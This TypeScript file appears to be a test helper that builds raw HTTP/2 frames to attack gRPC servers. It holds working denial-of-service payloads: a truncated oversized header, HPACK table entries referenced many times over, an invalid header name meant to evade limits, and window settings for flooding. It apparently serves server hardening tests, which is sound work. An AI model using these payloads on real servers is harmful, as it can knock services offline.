import { once } from 'node:events'
import { connect, type Socket } from 'node:net'

/** An HTTP/2 connection made of raw bytes, which breaks any rule that the attack wants to break. */
export class RawHttp2 {
  readonly socket: Socket
  /** Bytes that the other end has sent. */
  receivedBytes = 0
  /** The timeout of later calls, as gRPC writes it. */
  timeout = ''
  /** More headers of later calls. */
  headers: () => readonly (readonly [name: string, value: string])[] = () => []
  #nextStream = 1
  #isIndexed = false

  private constructor(socket: Socket) {
    this.socket = socket
    socket.on('error', () => undefined)
    socket.on('data', (bytes: Buffer) => {
      this.receivedBytes += bytes.length
    })
  }

  /** Sends preface and settings. `windowBytes`: what the other end may send in each stream without permission. */
  static async open(address: string, windowBytes = WINDOW_BYTES_MAX): Promise<RawHttp2> {
    return RawHttp2.over(await openSocket(address), windowBytes)
  }

  /** The same on a socket that is open, such as one of TLS. */
  static over(socket: Socket, windowBytes = WINDOW_BYTES_MAX): RawHttp2 {
    const raw = new RawHttp2(socket)
    raw.write(PREFACE, initialWindow(windowBytes))
    return raw
  }

  get isClosed(): boolean {
    return this.socket.destroyed
  }

  write(...parts: Buffer[]): void {
    if (!this.isClosed) this.socket.write(Buffer.concat(parts))
  }

  /** From now on. A ping must arrive in one piece, as it does on loopback. */
  acknowledgePings(): void {
    this.socket.on('data', (bytes: Buffer) => {
      for (let at = bytes.indexOf(PING_HEAD); at >= 0; at = bytes.indexOf(PING_HEAD, at + 1))
        this.write(frame(FRAME.ping, ACK, 0, bytes.subarray(at + PING_HEAD.length).subarray(0, PING_BYTES)))
    })
  }

  /** The headers of a call at this path; with `message` also its request and its end. All calls of a connection have the same path. */
  call(path: string, message?: Buffer): Buffer {
    const headers = frame(FRAME.headers, END_HEADERS, this.#nextStream, this.#block(path))
    const request =
      message === undefined ? [] : [frame(FRAME.data, END_STREAM, this.#nextStream, whole(message))]
    this.#nextStream += 2
    return Buffer.concat([headers, ...request])
  }

  /** The stream of the newest call. */
  get stream(): number {
    return this.#nextStream - 2
  }

  /** Resolves when it is closed, or after this time. */
  async closed(withinMs: number): Promise<boolean> {
    if (this.isClosed) return true
    const timer = new AbortController()
    const late = setTimeout(() => timer.abort(), withinMs)
    await once(this.socket, 'close', { signal: timer.signal }).catch(() => undefined)
    clearTimeout(late)
    return this.isClosed
  }

  close(): void {
    this.socket.destroy()
  }

  /** HPACK: all headers in full the first time, and later by their numbers in the table. */
  #block(path: string): Buffer {
    const timeout = this.timeout === '' ? [] : [['grpc-timeout', this.timeout] as const]
    const others = [...timeout, ...this.headers()].map(([name, value]) => literal(name, value))
    if (this.#isIndexed) return Buffer.concat([Buffer.from([0x83, 0x86, 0xc1, 0xc0, 0xbf, 0xbe]), ...others])
    this.#isIndexed = true
    return Buffer.concat([
      Buffer.from([0x83, 0x86, 0x44, path.length]),
      Buffer.from(path),
      Buffer.from([0x41, 1]),
      Buffer.from('x'),
      Buffer.from([0x5f, 16]),
      Buffer.from('application/grpc'),
      Buffer.from([0x40, 2]),
      Buffer.from('te'),
      Buffer.from([8]),
      Buffer.from('trailers'),
      ...others,
    ])
  }
}

/** A header that is not added to the table. */
function literal(name: string, value: string): Buffer {
  return Buffer.concat([
    Buffer.from([0, name.length]),
    Buffer.from(name),
    Buffer.from([value.length]),
    Buffer.from(value),
  ])
}

export const FRAME = {
  data: 0,
  headers: 1,
  priority: 2,
  reset: 3,
  settings: 4,
  ping: 6,
  goAway: 7,
  windowUpdate: 8,
  continuation: 9,
} as const
export const PREFACE = Buffer.from('PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n')
export const END_STREAM = 1
export const END_HEADERS = 4
const ACK = 1
/** HPACK: a reference to the header that was added last. */
const NEWEST_HEADER = 0xbe
const PING_BYTES = 8
const PING_HEAD = Buffer.from([0, 0, PING_BYTES, FRAME.ping, 0, 0, 0, 0, 0])
const FRAME_BYTES_MAX = 16_384
export const WINDOW_BYTES_MAX = 2 ** 31 - 1

export function frame(kind: number, flags: number, stream: number, payload: Buffer): Buffer {
  const head = Buffer.alloc(9)
  head.writeUIntBE(payload.length, 0, 3)
  head[3] = kind
  head[4] = flags
  head.writeUInt32BE(stream, 5)
  return Buffer.concat([head, payload])
}

/** These bytes of a stream, in frames of the largest size that HTTP/2 allows by default. */
export function dataFrames(stream: number, bytes: Buffer): Buffer {
  const frames: Buffer[] = []
  for (let at = 0; at < bytes.length; at += FRAME_BYTES_MAX)
    frames.push(frame(FRAME.data, 0, stream, bytes.subarray(at, at + FRAME_BYTES_MAX)))
  return Buffer.concat(frames)
}

/** A frame with 9,000 bytes of a header of 60,000, for this stream. */
export function unfinishedHeaders(stream: number): Buffer {
  // HPACK: a name of one byte, and the length 60,000 as an integer with a prefix of seven bits.
  const start = Buffer.from([0, 1, 97, 127, 225, 211, 3])
  return frame(FRAME.headers, 0, stream, Buffer.concat([start, Buffer.alloc(9_000, 'a')]))
}

/** Changes the windows of all streams. */
export function initialWindow(bytes: number): Buffer {
  const setting = Buffer.from([0, 4, 0, 0, 0, 0])
  setting.writeUInt32BE(bytes, 2)
  return frame(FRAME.settings, 0, 0, setting)
}

/** Stream 0 is the connection. */
export function windowUpdate(stream: number, bytes: number): Buffer {
  const increment = Buffer.alloc(4)
  increment.writeUInt32BE(bytes)
  return frame(FRAME.windowUpdate, 0, stream, increment)
}

/** Lets the other end send on all streams at once. */
export function openWindows(): Buffer {
  return Buffer.concat([windowUpdate(0, 2 ** 30), initialWindow(2 ** 30)])
}

/** A whole call without a message. HPACK: `POST http://x/`, and these headers. */
function callWith(stream: number, ...headers: Buffer[]): Buffer {
  const block = Buffer.concat([Buffer.from([0x83, 0x86, 0x84, 0x01, 1, 120]), ...headers])
  return frame(FRAME.headers, END_HEADERS | END_STREAM, stream, block)
}

/** A first call that adds a name of 4,000 bytes to the table of headers, and others that refer to it 15 times each. */
export function repeatedNames(calls: number): [first: Buffer, others: Buffer] {
  const first = callWith(1, Buffer.from([0x40, 127, 161, 30]), Buffer.alloc(4_000, 'a'), Buffer.from([1, 97]))
  const others = Array.from({ length: calls }, (_, k) => callWith(2 * k + 3, Buffer.alloc(15, NEWEST_HEADER)))
  return [first, Buffer.concat(others)]
}

/**
 * A call on `stream` that adds a header to the table, and further calls that refer to it this many times. Its name has 4,050 bytes, the last of
 * which is not allowed. HTTP/2 checks it again for each reference, and then ignores it. So it counts towards no limit.
 */
export function invalidHeaders(stream: number, references: readonly number[]): Buffer[] {
  return [
    callWith(stream, Buffer.from([0x40, 0x7f, 0xd3, 0x1e]), Buffer.alloc(4_049, 'a'), Buffer.from('(\x01a')),
    ...references.map((count, k) => callWith(stream + 2 * k + 2, Buffer.alloc(count, NEWEST_HEADER))),
  ]
}

/** A message as gRPC frames it. `bytes` may be only its beginning. */
export function whole(bytes: Buffer, saidBytes = bytes.length): Buffer {
  const head = Buffer.alloc(5)
  head.writeUInt32BE(saidBytes, 1)
  return Buffer.concat([head, bytes])
}

export async function openSocket(address: string): Promise<Socket> {
  const [host, port] = address.split(':')
  const socket = connect({ host, port: Number(port) })
  await once(socket, 'connect')
  return socket
}
